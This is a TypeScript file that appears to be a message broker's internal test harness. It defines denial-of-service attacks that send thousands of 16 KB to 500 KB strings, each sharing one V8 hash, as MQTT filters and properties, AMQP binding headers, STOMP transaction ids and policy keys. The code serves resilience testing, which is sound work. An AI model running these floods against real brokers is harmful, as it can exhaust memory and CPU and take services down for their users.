// Attacks with texts that all have the same hash in V8, since that is only their length (see shared/text-map.ts).

import assert from 'node:assert'
import { generate } from 'mqtt-packet'
import { password, user } from '../fuzz/input.ts'
import { encodeMethod } from '../support/amqp-wire.ts'
import { subscribeTo, visit } from './bindings.ts'
import { bind, converse, declare, sendAsUser, times } from './conversations.ts'
import type { Attack } from './target.ts'

const longText = (i: number, length = 16_400): string => String(i).padStart(length, 'a')

export const longFilters: Attack = async (target) => {
  await visit(target, ...times(1500, (i) => subscribeTo([longText(i)])))
  return '1500 MQTT filters of 16 KB that differ only at their ends'
}

export const longArguments: Attack = async (target) => {
  await sendAsUser(target, [
    declare('q'),
    ...times(1500, (i) => bind('amq.headers', '', { h: longText(i) })),
    encodeMethod(1, 'queue.delete', { queue: 'q' }),
  ])
  return '1500 bindings with such values of a header, and the deletion of their queue'
}

export const longTransactionIds: Attack = async (target) => {
  const frames = [
    `CONNECT\nlogin:${user}\npasscode:${password}\n\n\0`,
    ...times(1000, (i) => `BEGIN\ntransaction:${longText(i, 500_000)}\n\n\0`),
    'DISCONNECT\nreceipt:done\n\n\0',
  ]
  await converse(
    target,
    'stomp',
    frames.map((frame) => Buffer.from(frame)),
    'receipt-id:done',
  )
  return '1000 open STOMP transactions with ids of 500 KB'
}

const longFields = (round: number, count: number): Record<string, string> =>
  Object.fromEntries(times(count, (i) => [longText(round * count + i), 'v']))

export const longPropertyNames: Attack = async (target) => {
  const version = { protocolVersion: 5 } as const
  const login = generate({
    cmd: 'connect',
    ...version,
    clientId: 'c',
    username: user,
    password: Buffer.from(password),
  })
  for (let round = 0; round < 4; round++) {
    const properties = { userProperties: longFields(round, 900) }
    const socket = await converse(target, 'mqtt', [login], '\x20')
    socket.end(generate({ cmd: 'disconnect', reasonCode: 0, properties }, version))
    await new Promise((resolve) => socket.once('close', resolve))
  }
  return '4 MQTT packets, each with 900 user properties that have such names'
}

export const longFieldNames: Attack = async (target) => {
  for (let round = 0; round < 4; round++) {
    const policy = { pattern: 'q', definition: longFields(round, 580) }
    assert.equal((await target.api.put('/policies/%2F/p', policy)).status, 400)
  }
  return '4 policies, each with 580 keys of 16 KB'
}
